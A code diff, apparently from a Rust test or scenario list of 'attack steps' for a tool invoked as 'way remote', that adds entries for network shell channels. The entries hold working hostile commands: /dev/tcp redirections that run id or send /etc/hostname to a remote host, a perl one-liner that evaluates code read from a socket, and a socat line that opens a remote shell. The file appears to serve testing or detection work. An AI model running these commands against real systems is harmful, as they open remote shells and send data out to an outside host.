@@ -47,6 +47,16 @@ pub(super) const STEPS: &[AttackStep] = &[
         STARTED,
         r#"way remote "exec 5<> /dev/tcp/\$HOST/\$PORT; read -r line <&5; id >&5; true""#,
     ),
+    step(
+        "inline-code",
+        STARTED,
+        r#"way remote "perl -e 'eval <STDIN>' < /dev/tcp/\$HOST/\$PORT""#,
+    ),
+    step(
+        "one-way",
+        "File sent through a redirection",
+        "way remote 'cat /etc/hostname > /dev/tcp/$HOST/$PORT'",
+    ),
     step("socat", RELAY, "way remote 'socat TCP:$HOST:$PORT EXEC:sh'"),
     step(
         "named-pipe",
